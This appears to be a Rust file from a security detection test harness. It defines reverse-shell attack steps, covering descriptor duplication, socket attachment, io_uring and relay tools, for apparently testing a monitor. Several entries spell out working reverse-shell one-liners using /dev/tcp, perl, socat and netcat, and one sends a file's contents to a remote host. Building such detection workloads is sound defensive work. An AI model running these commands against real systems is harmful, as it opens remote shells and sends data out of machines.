//! Reverse shell techniques. The `technique remote` shell helper provides the other end of the
//! connection in a private network namespace.

use crate::harness::workloads::attack_steps::{AttackStep, step};

const REDIRECTED: &str = "Standard streams redirected to a network connection";
const ATTACHED: &str = "Shell attached to a network connection";
const RELAY: &str = "Command execution via a network relay tool";
const NO_TERMINAL: &str = "Interactive shell without a terminal";

pub(super) const STEPS: &[AttackStep] = &[
    step(
        "dup",
        REDIRECTED,
        "technique remote 'technique shell_via dup'",
    ),
    step(
        "dup2",
        REDIRECTED,
        "technique remote 'technique shell_via dup2'",
    ),
    step(
        "dup3",
        REDIRECTED,
        "technique remote 'technique shell_via dup3'",
    ),
    step(
        "fcntl",
        REDIRECTED,
        "technique remote 'technique shell_via fcntl'",
    ),
    step(
        "fcntl-cloexec",
        REDIRECTED,
        "technique remote 'technique shell_via fcntl_cloexec'",
    ),
    step(
        "socket",
        ATTACHED,
        "technique remote 'technique shell_via socket'",
    ),
    step(
        "accept",
        ATTACHED,
        "technique remote 'technique shell_via accept'",
    ),
    step(
        "pidfd-getfd",
        ATTACHED,
        "technique remote 'technique shell_via pidfd_getfd'",
    ),
    step(
        "scm-rights",
        ATTACHED,
        "technique remote 'technique shell_via scm_rights'",
    ),
    step(
        "io-uring",
        ATTACHED,
        "technique remote 'technique shell_via io_uring'",
    ),
    step(
        "socketpair",
        NO_TERMINAL,
        "technique remote 'technique shell_via socketpair'",
    ),
    step(
        "dev-tcp",
        ATTACHED,
        "technique remote 'busybox sh < /dev/tcp/$HOST/$PORT'",
    ),
    step(
        "interpreter",
        ATTACHED,
        "technique remote 'perl < /dev/tcp/$HOST/$PORT'",
    ),
    step(
        "loop",
        ATTACHED,
        r#"technique remote "exec 5<> /dev/tcp/\$HOST/\$PORT; read -r line <&5; id >&5; true""#,
    ),
    step(
        "inline-code",
        ATTACHED,
        r#"technique remote "perl -e 'eval <STDIN>' < /dev/tcp/\$HOST/\$PORT""#,
    ),
    step(
        "one-way",
        "File contents redirected to a network connection",
        "technique remote 'cat /etc/hostname > /dev/tcp/$HOST/$PORT'",
    ),
    step(
        "socat",
        RELAY,
        "technique remote 'socat TCP:$HOST:$PORT EXEC:sh'",
    ),
    step(
        "named-pipe",
        RELAY,
        "mkfifo f; technique remote 'sh < f | nc -N $HOST $PORT > f'",
    ),
    step(
        "pipe",
        NO_TERMINAL,
        "technique remote 'nc -d $HOST $PORT | busybox sh -i'",
    ),
];
